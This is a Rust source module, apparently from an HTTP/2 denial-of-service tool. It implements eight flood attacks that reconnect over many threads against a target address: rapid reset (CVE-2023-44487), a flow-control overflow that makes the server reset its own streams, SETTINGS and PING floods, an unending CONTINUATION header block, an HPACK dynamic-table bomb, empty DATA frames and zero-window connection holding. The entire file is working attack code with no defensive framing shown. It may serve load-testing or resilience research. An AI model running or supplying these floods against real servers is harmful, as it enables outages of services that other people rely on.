//! Floods of HTTP/2 frames, sent as fast as the target accepts them.

use std::sync::atomic::Ordering;
use std::thread::JoinHandle;
use std::time::Duration;

use crate::Attack;
use crate::frames::{
    CONTINUATION, DATA, END, END_HEADERS, HEADERS, PING, PREFACE, RST_STREAM, SETTINGS,
    WINDOW_UPDATE, Wire, block, frame, get, string,
};

/// The number of concurrent connections in a flood.
const CONNECTIONS: usize = 8;
/// The number of connections used by attacks that only keep connections open.
const HOLDERS: usize = 100;
/// The delay before reconnecting after a connection closes or stalls.
const PAUSE: Duration = Duration::from_millis(5);

/// One kind of flood.
pub(super) struct Flood {
    pub(super) name: &'static str,
    connections: usize,
    /// Builds the bytes to send in the given turn. Turns start after the connection preface.
    bytes: fn(u32) -> Vec<u8>,
    /// The number of turns per connection. After the last turn, the connection stays open and idle.
    turns: u32,
}

/// All flood attacks.
pub(super) const FLOODS: [Flood; 8] = [
    Flood {
        name: "rapid-reset",
        connections: CONNECTIONS,
        bytes: resets,
        turns: u32::MAX,
    },
    Flood {
        name: "own-errors",
        connections: CONNECTIONS,
        bytes: own_errors,
        turns: u32::MAX,
    },
    Flood {
        name: "settings",
        connections: CONNECTIONS,
        bytes: settings,
        turns: u32::MAX,
    },
    Flood {
        name: "ping",
        connections: CONNECTIONS,
        bytes: pings,
        turns: u32::MAX,
    },
    Flood {
        name: "continuation",
        connections: CONNECTIONS,
        bytes: continuations,
        turns: u32::MAX,
    },
    Flood {
        name: "hpack-bomb",
        connections: CONNECTIONS,
        bytes: bomb,
        turns: u32::MAX,
    },
    Flood {
        name: "empty-data",
        connections: CONNECTIONS,
        bytes: empty_data,
        turns: u32::MAX,
    },
    Flood {
        name: "no-window",
        connections: HOLDERS,
        bytes: without_window,
        turns: 1,
    },
];

impl Flood {
    pub(super) fn start(&self, attack: &Attack) -> JoinHandle<()> {
        let attack = attack.clone();
        let bytes = self.bytes;
        let turns = self.turns;
        let connections = self.connections;
        std::thread::spawn(move || {
            std::thread::scope(|scope| {
                for _ in 0..connections {
                    scope.spawn(|| flood(&attack, bytes, turns));
                }
            });
        })
    }
}

fn flood(attack: &Attack, bytes: fn(u32) -> Vec<u8>, turns: u32) {
    let is_over = || attack.stop.load(Ordering::Relaxed);
    while !is_over() {
        let Ok(mut wire) = Wire::connect(attack.address) else {
            std::thread::sleep(PAUSE);
            continue;
        };
        attack.connections.fetch_add(1, Ordering::Relaxed);
        wire.send(&[PREFACE, &frame(SETTINGS, 0, 0, &[])].concat());
        let mut turn = 0;
        while turn < turns && !is_over() && wire.send(&bytes(turn)) {
            turn += 1;
        }
        while turn == turns && !is_over() {
            std::thread::sleep(Duration::from_millis(100));
        }
        std::thread::sleep(PAUSE);
    }
}

/// Returns the ID of the client stream with this index.
fn stream(number: u32) -> u32 {
    (2 * number + 1) & 0x7fff_ffff
}

fn post_headers(stream: u32) -> Vec<u8> {
    let fields = [
        (":method", "POST"),
        (":scheme", "http"),
        (":path", "/"),
        (":authority", "a.example"),
    ];
    frame(HEADERS, END_HEADERS, stream, &block(&fields))
}

/// Opens streams and resets them immediately (CVE-2023-44487).
fn resets(turn: u32) -> Vec<u8> {
    let streams = (turn * 50..turn * 50 + 50).map(stream);
    streams
        .flat_map(|stream| {
            [
                get(stream, "/"),
                frame(RST_STREAM, 0, stream, &[0, 0, 0, 8]),
            ]
            .concat()
        })
        .collect()
}

/// Makes the server reset streams itself by overflowing their flow-control windows (CVE-2025-8671).
fn own_errors(turn: u32) -> Vec<u8> {
    let streams = (turn * 50..turn * 50 + 50).map(stream);
    streams
        .flat_map(|stream| {
            [
                get(stream, "/"),
                frame(WINDOW_UPDATE, 0, stream, &[0x7f, 0xff, 0xff, 0xff]),
            ]
            .concat()
        })
        .collect()
}

fn settings(_: u32) -> Vec<u8> {
    frame(SETTINGS, 0, 0, &[0, 3, 0, 0, 0, 100]).repeat(500)
}

fn pings(_: u32) -> Vec<u8> {
    frame(PING, 0, 0, &[7; 8]).repeat(500)
}

/// Sends a header block that never ends (the CONTINUATION floods of 2024).
fn continuations(turn: u32) -> Vec<u8> {
    match turn {
        0 => frame(HEADERS, END, 1, &block(&[(":method", "GET")])),
        _ => frame(CONTINUATION, 0, 1, &block(&[("x-flood", "y")]).repeat(1000)),
    }
}

/// Adds one large header to the dynamic table, and references it thousands of times.
fn bomb(turn: u32) -> Vec<u8> {
    let fields = [
        (":method", "GET"),
        (":scheme", "http"),
        (":path", "/"),
        (":authority", "a.example"),
    ];
    let mut bytes = block(&fields);
    bytes.push(0x40);
    string(&mut bytes, "x-bomb");
    string(&mut bytes, &"b".repeat(4000));
    // Index 62 is the newest entry of the dynamic table.
    bytes.extend(std::iter::repeat_n(0x80 | 62, 8_000));
    frame(HEADERS, END_HEADERS | END, stream(turn), &bytes)
}

fn empty_data(turn: u32) -> Vec<u8> {
    match turn {
        0 => post_headers(1),
        _ => frame(DATA, 0, 1, &[]).repeat(500),
    }
}

/// Requests 100 large responses on streams whose flow-control window is zero.
fn without_window(_: u32) -> Vec<u8> {
    let requests = (0..100).flat_map(|number| get(stream(number), "/large"));
    frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 0, 0])
        .into_iter()
        .chain(requests)
        .collect()
}
